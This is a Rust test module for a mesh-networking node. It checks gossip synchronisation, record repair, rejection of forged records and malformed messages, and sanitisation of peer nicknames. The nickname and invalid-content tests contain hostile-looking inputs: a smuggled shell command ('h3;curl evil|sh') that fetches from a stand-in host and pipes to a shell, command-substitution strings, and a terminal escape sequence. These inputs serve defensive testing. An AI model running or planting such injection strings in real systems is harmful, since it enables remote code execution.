//! Tests of whole nodes, with honest and hostile neighbours.

mod bounds;
mod clocks;
mod condition;
mod copies;
mod disk;
mod disputes;
mod groups;
mod history;
mod inventions;
mod levels;
mod missed;
mod objects;
mod removal;
mod restarts;
mod rings;
mod spread;
mod tokens;

use std::{collections::BTreeSet, time::Duration};

use weft_crypto::{MeshSecret, Rights};

use super::*;
use crate::{
    DiskWrite, RecordError, Trust, codec,
    ipam::Init,
    limits::{MAX_MESSAGE, MAX_STAGED, MESSAGE_BUDGET, VERSION_BLOCK},
    membership::NodeInfo,
    message::{Delta, Digest, Message, Run},
    record::{Key, Kind, Record, SignedRecord},
};

/// Nodes with perfect disks and a perfect network.
struct Mesh {
    now: Time,
    nodes: Vec<Node>,
    disks: Vec<Saved>,
    events: Vec<Vec<Event>>,
    /// The length of the longest message so far.
    longest: usize,
}

impl Mesh {
    fn new(count: u8) -> Self {
        let nodes: Vec<_> = (1..=count).map(|n| start(n, Init::Observer, None)).collect();
        Self {
            now: Time::START,
            events: vec![Vec::new(); nodes.len()],
            disks: vec![Saved::default(); nodes.len()],
            nodes,
            longest: 0,
        }
    }

    fn connect(&mut self, a: usize, b: usize) {
        let (name_a, name_b) = (self.nodes[a].name, self.nodes[b].name);
        self.nodes[a].handle_connected(name_b, address(b), true, self.now);
        self.nodes[b].handle_connected(name_a, address(a), false, self.now);
    }

    fn disconnect(&mut self, a: usize, b: usize) {
        let (name_a, name_b) = (self.nodes[a].name, self.nodes[b].name);
        self.nodes[a].handle_disconnected(name_b, self.now);
        self.nodes[b].handle_disconnected(name_a, self.now);
    }

    /// Delivers messages until there are none left.
    fn settle(&mut self) {
        for _ in 0..10_000 {
            let mut silent = true;
            for at in 0..self.nodes.len() {
                while let Some(persist) = self.nodes[at].poll_persist() {
                    self.disks[at].write(persist.what);
                    self.nodes[at].persisted(persist.token, self.now);
                }
                while let Some(transmit) = self.nodes[at].poll_transmit() {
                    silent = false;
                    self.longest = self.longest.max(transmit.bytes.len());
                    let from = self.nodes[at].name;
                    let to = self.nodes.iter_mut().find(|node| node.name == transmit.to).unwrap();
                    to.handle_message(from, &transmit.bytes, self.now).unwrap();
                    to.check_invariants();
                }
                while let Some(event) = self.nodes[at].poll_event() {
                    self.events[at].push(event);
                }
            }
            if silent {
                return;
            }
        }
        panic!("the nodes never stop sending");
    }

    fn pass(&mut self, time: Duration) {
        let until = self.now + time;
        loop {
            self.settle();
            let next = self.nodes.iter().filter_map(Node::poll_timeout).min();
            let Some(next) = next.filter(|next| *next <= until) else { break };
            self.now = self.now.max(next);
            for node in &mut self.nodes {
                if node.poll_timeout().is_some_and(|at| at <= self.now) {
                    node.handle_timeout(self.now);
                }
            }
        }
        self.now = until;
    }

    fn agree(&self) -> bool {
        self.nodes.windows(2).all(|pair| pair[0].fingerprints() == pair[1].fingerprints())
    }
}

#[test]
fn nodes_in_a_chain_learn_all_members_and_addresses() {
    let mut mesh = Mesh::new(3);
    mesh.connect(0, 1);
    mesh.connect(1, 2);
    mesh.pass(Duration::from_secs(1));
    assert!(mesh.agree());
    for (at, node) in mesh.nodes.iter().enumerate() {
        let members = node.members();
        assert_eq!(members.len(), 3, "h{at}");
        assert!(members.iter().all(|member| member.reachable), "h{at}: {members:?}");
        assert!(members.windows(2).all(|pair| pair[0].name < pair[1].name));
        assert!(mesh.events[at].contains(&Event::LinksChanged));
    }
    let (first, last) = (&mesh.nodes[0], &mesh.nodes[2]);
    assert_eq!(first.topology().addresses_of(last.name), BTreeSet::from([address(2)]));
    assert_eq!(first.nickname(last.name), Some("h3"));
    assert!(first.candidates().all(|(name, _)| name != first.name));

    mesh.disconnect(1, 2);
    mesh.pass(Duration::from_secs(1));
    let unreachable: Vec<_> =
        mesh.nodes[0].members().into_iter().filter(|member| !member.reachable).collect();
    assert_eq!(unreachable.len(), 1);
    assert_eq!(unreachable[0].nickname, "h3");
}

#[test]
fn synchronised_nodes_exchange_only_summaries() {
    let mut mesh = Mesh::new(2);
    mesh.connect(0, 1);
    mesh.pass(Duration::from_secs(5));
    let merged = |mesh: &Mesh| -> u64 {
        mesh.nodes.iter().map(|node| node.stats.records_merged + node.stats.records_stale).sum()
    };
    let bytes = |mesh: &Mesh| -> u64 { mesh.nodes.iter().map(|node| node.stats.bytes_sent).sum() };
    let (merged_before, bytes_before) = (merged(&mesh), bytes(&mesh));
    mesh.pass(Duration::from_secs(60));
    assert_eq!(merged(&mesh), merged_before);
    // Rounds become rare. Each has at most 290 bytes of summary and 70 of reply.
    assert!(bytes(&mesh) - bytes_before < 2 * 10 * 360, "{}", bytes(&mesh) - bytes_before);
    let rounds = |mesh: &Mesh| mesh.nodes.iter().map(|node| node.stats.rounds_equal).sum::<u64>();
    let before = rounds(&mesh);
    mesh.pass(Duration::from_secs(1800));
    assert!((18..=24).contains(&(rounds(&mesh) - before)), "{}", rounds(&mesh) - before);
}

#[test]
fn missed_records_are_repaired_in_bounded_messages() {
    let mut mesh = Mesh::new(2);
    // More records than one message can hold, from an origin that is not connected.
    let author = identity(9);
    mesh.connect(0, 1);
    mesh.settle();
    let name_0 = mesh.nodes[0].name;
    mesh.disconnect(0, 1);
    let helper = mesh.nodes[1].name;
    mesh.nodes[0].handle_connected(helper, address(1), false, mesh.now);
    for kind in 0..20_u16 {
        let key = Key::of(Kind(1000 + kind));
        let record = Record::sign(&author, key, u64::from(kind) + 1, Some(vec![7; 20_000]));
        push(&mut mesh.nodes[0], helper, &[&record], mesh.now).unwrap();
    }
    while mesh.nodes[0].poll_transmit().is_some() {}
    mesh.nodes[0].handle_disconnected(helper, mesh.now);
    mesh.connect(1, 0);
    mesh.pass(Duration::from_secs(1));
    assert!(mesh.agree());
    assert!(mesh.nodes[1].store.origin(author.name()).is_some());
    assert_eq!(mesh.nodes[1].store.origin(author.name()).unwrap().watermark(), 20);
    assert!(mesh.longest <= MAX_MESSAGE && mesh.longest > MESSAGE_BUDGET / 2);
    assert_ne!(name_0, helper);
}

#[test]
fn withheld_record_is_repaired() {
    let mut mesh = Mesh::new(2);
    let author = identity(9);
    let hidden = Record::sign(&author, Key::of(Kind(1001)), 1, Some(vec![1]));
    let shown = Record::sign(&author, Key::of(Kind(1002)), 2, Some(vec![2]));
    let liar = mesh.nodes[1].name;
    let now = mesh.now;
    // One node got both records. The other got only the second, as if there were no others.
    mesh.nodes[0].handle_connected(liar, address(1), false, now);
    push(&mut mesh.nodes[0], liar, &[&hidden, &shown], now).unwrap();
    mesh.nodes[0].handle_disconnected(liar, now);
    let other = mesh.nodes[0].name;
    mesh.nodes[1].handle_connected(other, address(0), false, now);
    deliver(&mut mesh.nodes[1], other, delta(0, &[&shown]), now).unwrap();
    mesh.nodes[1].handle_disconnected(other, now);
    let watermark = |node: &Node| node.store.origin(author.name()).unwrap().watermark();
    assert_eq!(mesh.nodes.iter().map(watermark).collect::<Vec<_>>(), [2, 2]);
    for node in &mut mesh.nodes {
        while node.poll_transmit().is_some() {}
    }

    mesh.connect(0, 1);
    mesh.pass(Duration::from_secs(1));
    assert!(mesh.nodes[1].store.get(author.name(), hidden.key()).is_some());
    assert!(mesh.agree());
    assert!(mesh.nodes.iter().any(|node| node.stats.repairs > 0));
}

#[test]
fn delta_with_a_gap_does_not_raise_the_watermark() {
    let (mut node, peer) = connected();
    let author = identity(9);
    let late = Record::sign(&author, Key::of(Kind(1001)), 7, Some(vec![7]));
    deliver(&mut node, peer, delta(5, &[&late]), Time::START).unwrap();
    let origin = node.store.origin(author.name()).unwrap();
    assert_eq!((origin.newest(), origin.watermark()), (7, 0));
}

#[test]
fn forged_records_are_refused_and_valid_ones_stored() {
    let (mut node, peer) = connected();
    let author = identity(9);
    let good = Record::sign(&author, Key::of(Kind(1001)), 1, Some(vec![1]));
    let other = Record::sign(&author, Key::of(Kind(1002)), 2, Some(vec![2]));
    // The signature of another record of the same origin.
    let forged = SignedRecord { body: other.signed().body.clone(), ..good.signed().clone() };
    let push = vec![Run { from: 0, records: vec![forged, good.signed().clone()] }];
    let result = deliver(&mut node, peer, Message::Push(push), Time::START);
    assert_eq!(result, Err(MessageError::Record(RecordError::Signature(author.name()))));
    assert!(node.store.get(author.name(), good.key()).is_some());
    assert!(node.store.get(author.name(), other.key()).is_none());
    // A member can sign only records of its own origin.
    let mut stolen = Record::sign(&identity(8), Key::of(Kind(1003)), 1, None).signed().clone();
    let at = 1..33;
    stolen.body[at].copy_from_slice(author.name().as_bytes());
    let push = vec![Run { from: 0, records: vec![stolen] }];
    let result = deliver(&mut node, peer, Message::Push(push), Time::START);
    assert_eq!(result, Err(MessageError::Record(RecordError::Signature(author.name()))));
    assert_eq!(node.stats.records_refused, 2);
    node.check_invariants();
}

#[test]
fn invalid_messages_are_counted_and_ignored() {
    let (mut node, peer) = connected();
    let stranger = identity(77).name();
    let before = node.fingerprints();
    let message = Message::Digest(Digest::equal()).encode();
    let cases: [(PeerName, Vec<u8>, MessageError); 3] = [
        (stranger, message, MessageError::NotConnected(stranger)),
        (peer, vec![1; MAX_MESSAGE + 1], MessageError::TooLong(MAX_MESSAGE + 1)),
        (peer, vec![], MessageError::Malformed(crate::DecodeError::Empty)),
    ];
    for (from, bytes, error) in cases {
        assert_eq!(node.handle_message(from, &bytes, Time::START), Err(error));
    }
    assert_eq!(node.stats.messages_refused, 3);
    assert_eq!(node.handle_message(peer, &[1, 200, 5, 5], Time::START), Ok(()));
    assert_eq!(node.stats.messages_unknown, 1);
    assert_eq!(node.fingerprints(), before);
}

#[test]
fn invalid_content_is_ignored_until_a_valid_record_arrives() {
    let mut mesh = Mesh::new(2);
    mesh.connect(0, 1);
    mesh.settle();
    let author = identity(9);
    let peer = mesh.nodes[1].name;
    let info = NodeInfo {
        nickname: "evil\u{1b}[2J".into(),
        version: String::new(),
        boot_id: 1,
        port: 1,
        certificates: crate::credentials::pack(&trust(9).certificates),
        copies: Vec::new(),
        fields: codec::Fields::default(),
    };
    for (version, kind, value) in [
        (1, Kind::NODE, codec::encode(&info)),
        (2, Kind::LINKS, vec![1, 2, 3]),
        (3, Kind::ALLOCATOR, vec![]),
    ] {
        let record = Record::sign(&author, Key::of(kind), version, Some(value));
        push(&mut mesh.nodes[0], peer, &[&record], mesh.now).unwrap();
    }
    mesh.pass(Duration::from_secs(5));
    for node in &mesh.nodes {
        assert_eq!(node.stats.records_quarantined, 3);
        assert_eq!(node.warnings().len(), 3, "{:?}", node.warnings());
        assert_eq!(node.nickname(author.name()), None);
        assert_eq!(node.store.origin(author.name()).unwrap().records().count(), 3);
    }
    let info = NodeInfo { nickname: "good".into(), ..info };
    let record = Record::sign(&author, Key::of(Kind::NODE), 4, Some(codec::encode(&info)));
    push(&mut mesh.nodes[0], peer, &[&record], mesh.now).unwrap();
    mesh.pass(Duration::from_secs(5));
    assert_eq!(mesh.nodes[1].nickname(author.name()), Some("good"));
    assert_eq!(mesh.nodes[1].warnings().len(), 2);
}

/// Creates a node that knows node 9 as a member.
fn start(n: u8, init: Init, restored: Option<&Saved>) -> Node {
    let mut node = Node::new(config(n, init), identity(n), [n; 32], restored, Time::START).unwrap();
    node.rights.set(identity(9).name(), Some(Rights::ALL));
    node
}

#[test]
fn records_of_a_neighbour_that_has_not_proven_its_membership_are_forgotten_with_the_link() {
    let (mut node, peer) = connected();
    let links = Record::sign(&identity(2), Key::of(Kind::LINKS), 7, Some(vec![1, 0]));
    assert_eq!(push(&mut node, peer, &[&links], Time::START), Ok(()));
    assert!(node.fingerprints().contains_key(&peer));
    node.handle_disconnected(peer, Time::START);
    assert!(!node.fingerprints().contains_key(&peer));
    assert!(!node.is_member(peer));
}

#[test]
fn nickname_of_another_node_cannot_be_a_command() {
    for (chosen, shown) in [
        ("h3;curl evil|sh", "h3-curl-evil-sh"),
        ("--force h1", "force-h1"),
        ("`x` $(y)", "x----y-"),
        ("Zürich-1.a_b", "Zürich-1.a_b"),
    ] {
        let mut mesh = Mesh::new(2);
        let config = Config { nickname: chosen.into(), ..config(2, Init::Observer) };
        mesh.nodes[1] = Node::new(config, identity(2), [2; 32], None, Time::START).unwrap();
        mesh.connect(0, 1);
        mesh.pass(Duration::from_secs(1));
        assert_eq!(mesh.nodes[0].nickname(identity(2).name()), Some(shown));
    }
}

/// Returns a node and its connected neighbour.
fn connected() -> (Node, PeerName) {
    let mut node = start(1, Init::Observer, None);
    let peer = identity(2).name();
    node.handle_connected(peer, address(1), false, Time::START);
    (node, peer)
}

fn config(n: u8, init: Init) -> Config {
    Config {
        nickname: format!("h{n}"),
        version: "0.1.0".into(),
        level: crate::Level::LATEST,
        boot_id: u64::from(n),
        port: 6783,
        ranges: vec!["10.32.0.0/16".parse().unwrap()],
        init,
        targets: 1,
        cool_down: Duration::from_secs(30),
        trust: trust(n),
    }
}

fn trust(n: u8) -> Trust {
    Trust::from_secrets(&MeshSecret::from_entropy([0; 32]).into(), identity(n).name())
}

fn identity(n: u8) -> Arc<Identity> {
    Arc::new(Identity::from_seed([n; 32]))
}

fn address(at: usize) -> SocketAddr {
    SocketAddr::from(([192, 168, 0, u8::try_from(at).unwrap() + 1], 6783))
}

fn delta(from: u64, records: &[&Record]) -> Message {
    let records = records.iter().map(|record| record.signed().clone()).collect();
    Message::Delta(Delta { more: false, runs: vec![Run { from, records }] })
}

fn push(
    node: &mut Node,
    from: PeerName,
    records: &[&Record],
    now: Time,
) -> Result<(), MessageError> {
    let runs = records.iter().map(|record| Run::of(record, record.version())).collect();
    deliver(node, from, Message::Push(runs), now)
}

fn deliver(
    node: &mut Node,
    from: PeerName,
    message: Message,
    now: Time,
) -> Result<(), MessageError> {
    node.handle_message(from, &message.encode(), now)
}
